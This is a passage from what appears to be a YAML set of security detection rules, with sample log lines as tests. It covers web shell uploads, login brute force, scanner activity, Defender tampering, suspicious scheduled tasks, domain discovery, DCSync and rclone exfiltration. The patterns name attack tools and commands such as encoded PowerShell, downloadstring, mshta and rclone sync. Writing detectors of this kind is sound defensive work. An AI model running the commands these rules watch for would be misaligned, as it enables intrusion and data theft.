          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-content/uploads/2026/12/a.php HTTP/1.1" 200 612 "-" "-"'
        alarms: [web-1 /wp-content/uploads/2026/12/a.php]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /wp-content/uploads/2026/12/a.png HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /uploads/a.php HTTP/1.1" 403 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /index.php HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-login-guessing
    version: 1
    title: Brute force against a web login form
    description: >-
      One address submitted a login form many times within minutes. Check the application's log for a successful login, and rate-limit login
      attempts.
    severity: medium
    attack: [T1110.001]
    where: >-
      event.category == web and http.request.method == POST and url.path in (/login, /login/, /signin, /wp-login.php, /user/login,
      /users/sign_in, /accounts/login/, /admin/login, /admin/login/, /administrator/index.php, /api/login, /auth/login)
    key: [source.ip]
    threshold: 60
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 60
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-login.php HTTP/1.1" 200 4700 "-" "Mozilla/5.0"'
        alarms: [203.0.113.9]
      - lines: # People of one office behind one address.
          - repeat: 59
            every_seconds: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "POST /login HTTP/1.1" 302 0 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-attack-tool
    version: 1
    title: Web vulnerability scanner activity
    description: >-
      A known scanner such as sqlmap or Nikto received many successful responses. If the scan is not authorized, block the address and
      review what it found.
    severity: low
    attack: [T1595.002]
    where: >-
      event.category == web and http.response.status_code == 200 and user_agent.original like ("*sqlmap*", "*nikto*", "*nuclei*", "*gobuster*", "*ffuf*",
      "*wpscan*", "*dirbuster*", "*feroxbuster*", "*acunetix*", "*nessus*", "*openvas*", "*w3af*", "*arachni*", "*hydra*")
    key: [source.ip]
    threshold: 20
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 200 4700 "-" "feroxbuster/2.10.1"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 90
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 404 153 "-" "feroxbuster/2.10.1"'
        alarms: []

  # windows.yaml
  - id: defender-malware-found
    version: 1
    title: Microsoft Defender found malware
    description: >-
      Defender detected malware or suspicious behavior on this host, or failed to remove it. Check the following events to see whether it
      was quarantined, and find out how the file got there and whether it ran.
    severity: high
    attack: [T1204.002]
    where: event.dataset == windows.defender and event.action in (malware_detected, malware_not_handled)
    key: [host.name, rule.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":1116,"Channel":"Microsoft-Windows-Windows Defender/Operational","Threat Name":"Trojan:Win32/Example.A"}'
        alarms: [pc-7.example Trojan:Win32/Example.A]
      - lines: # A scan has finished.
          - '{"Hostname":"pc-7.example","EventID":1001,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: []

  - id: defender-disabled
    version: 1
    title: Microsoft Defender protection disabled
    description: >-
      Real-time protection or scanning was turned off. Attackers do this before they run their tools, but so does the installation of
      another antivirus product. Find out who made the change, and review the processes that started afterward.
    severity: high
    attack: [T1685]
    where: event.dataset == windows.defender and event.action == protection_disabled
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5001,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: [pc-7.example]
      - lines: # Real-time protection was turned on.
          - '{"Hostname":"pc-7.example","EventID":5000,"Channel":"Microsoft-Windows-Windows Defender/Operational"}'
        alarms: []

  - id: defender-exclusion-added
    version: 1
    title: Microsoft Defender exclusion added
    description: >-
      Defender no longer scans the path, file extension, process or address in labels.new_value. Confirm the exclusion with the host's
      administrator, and inspect what it covers.
    severity: medium
    attack: [T1685, T1564.012]
    where: >-
      event.dataset == windows.defender and event.action == setting_changed and labels.new_value like "*Defender\\\\Exclusions\\\\*"
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Exclusions\\Paths\\C:\\Temp = 0x0"}'
        alarms: [pc-7.example]
      - lines: # An exclusion was removed, and another setting was changed.
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","Old Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Exclusions\\Paths\\C:\\Temp = 0x0"}'
          - '{"Hostname":"pc-7.example","EventID":5007,"Channel":"Microsoft-Windows-Windows Defender/Operational","New Value":"HKLM\\SOFTWARE\\Microsoft\\Windows Defender\\Scan\\ScheduleDay = 0x1"}'
        alarms: []

  - id: suspicious-task
    version: 1
    title: Suspicious Windows scheduled task
    description: >-
      The task runs a program from a shared or temporary directory, or a hidden or encoded script. Examine the command in
      labels.task_content, and the account that registered it.
    severity: medium
    attack: [T1053.005]
    where: >-
      event.action in (task_added, task_changed) and labels.task_content like ("*\\\\Users\\\\Public\\\\*", "*\\\\Temp\\\\*",
      "*\\\\PerfLogs\\\\*", "*powershell* -enc*", "*powershell* -w hidden*", "*downloadstring*", "*mshta*")
    key: [host.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Command>C:\\Windows\\Temp\\a.exe</Command>"}'
        alarms: ['pc-7.example']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Command>C:\\Program Files\\Backup\\agent.exe</Command>"}'
        alarms: []

  - id: domain-discovery
    version: 1
    title: Windows domain explored from the command line
    description: >-
      Several commands listed the privileges, administrators, controllers or trusts of the domain. Ask the user, and check which process
      started them.
    severity: medium
    attack: [T1087.002, T1482]
    where: >-
      event.action == process_started and process.command_line like ("*whoami* /groups*", "*whoami* /all*", "*whoami* /priv*",
      "*net* group* /dom*", "*net* accounts* /dom*", "*net* localgroup admin*", "*nltest* /dclist*", "*nltest* /domain_trusts*",
      "*setspn* -q *", "*adfind* -*") and not process.executable like "*net1.exe"
    key: [host.name, user.name?]
    distinct: process.command_line
    threshold: 3
    window_seconds: 900
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"whoami /all"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"net group /domain"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"nltest /domain_trusts"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 5
            line: '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"whoami /groups"}'
        alarms: []

  - id: directory-replicated
    version: 1
    title: Password hashes replicated by a user account (DCSync)
    description: >-
      Only domain controllers and directory synchronization need the right DS-Replication-Get-Changes-All. Otherwise all passwords of the
      domain are exposed: disable the account, and reset krbtgt twice.
    severity: critical
    attack: [T1003.006]
    where: >-
      event.dataset == windows.security and event.code == 4662 and labels.properties like "*1131f6ad-9c07-11d1-f79f-00c04fc2dcd2*" and not
      event.outcome == failure and not user.name like ("*$", "MSOL_*")
    key: [host.name, user.name]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"alice","Properties":"{1131f6ad-9c07-11d1-f79f-00c04fc2dcd2}"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4662,"Channel":"Security","SubjectUserName":"DC-2$","Properties":"{1131f6ad-9c07-11d1-f79f-00c04fc2dcd2}"}'
        alarms: []

  - id: files-copied-to-cloud
    version: 1
    title: Files copied to cloud storage with rclone or MEGAcmd
    description: >-
      Intruders use these tools to steal data before they encrypt it. Check the destination, and add an exception if this is your backup.
    severity: medium
    attack: [T1567.002]
    where: >-
      event.action == process_started and event.dataset in (windows.security, windows.sysmon) and process.command_line like
      ("*rclone* copy *", "*rclone* sync *", "*rclone* move *", "*mega-put*", "*megaclient* put *")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"rclone.exe sync D: store:d"}'
        alarms: ['pc-7.example alice']
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"rclone.exe version"}'
        alarms: []
